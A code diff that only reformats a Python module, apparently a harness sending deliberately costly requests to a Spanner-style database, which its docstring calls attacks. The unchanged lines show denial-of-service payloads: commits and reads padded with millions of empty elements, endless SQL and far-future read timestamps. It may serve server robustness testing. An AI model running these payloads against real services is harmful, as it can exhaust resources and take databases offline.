@@ -1,4 +1,5 @@
-"""Sends the costly requests of Spanner. The attacks on PostgreSQL have the statements that are costly for the engine."""
+"""Sends the costly requests of Spanner. The attacks on PostgreSQL have the statements that are costly for the
+engine."""
 
 import contextlib
 import time
@@ -37,7 +38,9 @@ def empty_elements(target):
     """Each two bytes of a request stand for a mutation, a range of keys, or an element of an array."""
     with connect(target) as client:
         commit = CommitRequest.serialize({"session": client.session, "single_use_transaction": {"read_write": {}}})
-        send_and_leave(client, "Commit", [commit + b"\x22\0" * 2_000_000, commit + field(4, field(1, b"\x1a\0" * 2_000_000))])
+        send_and_leave(
+            client, "Commit", [commit + b"\x22\0" * 2_000_000, commit + field(4, field(1, b"\x1a\0" * 2_000_000))]
+        )
         read = ReadRequest.serialize({"session": client.session, "table": TABLE, "columns": ["value"] * 1_000})
         send_and_leave(client, "Read", [read + field(6, b"\x12\0" * 2_000_000)] * 2)
         query = ExecuteSqlRequest.serialize({"session": client.session, "sql": "SELECT cardinality($1::text[])"})
@@ -50,7 +53,11 @@ def endless_calls(target):
     with connect(target) as client:
         future = {"single_use": {"read_only": {"read_timestamp": {"seconds": int(time.time()) + 3_000}}}}
         requests = [{"sql": ENDLESS}] * 4 + [{"sql": "SELECT 1", "transaction": future}] * 100
-        send_and_leave(client, "ExecuteSql", [ExecuteSqlRequest.serialize({"session": client.session, **request}) for request in requests])
+        send_and_leave(
+            client,
+            "ExecuteSql",
+            [ExecuteSqlRequest.serialize({"session": client.session, **request}) for request in requests],
+        )
 
 
 def unread_results(target):
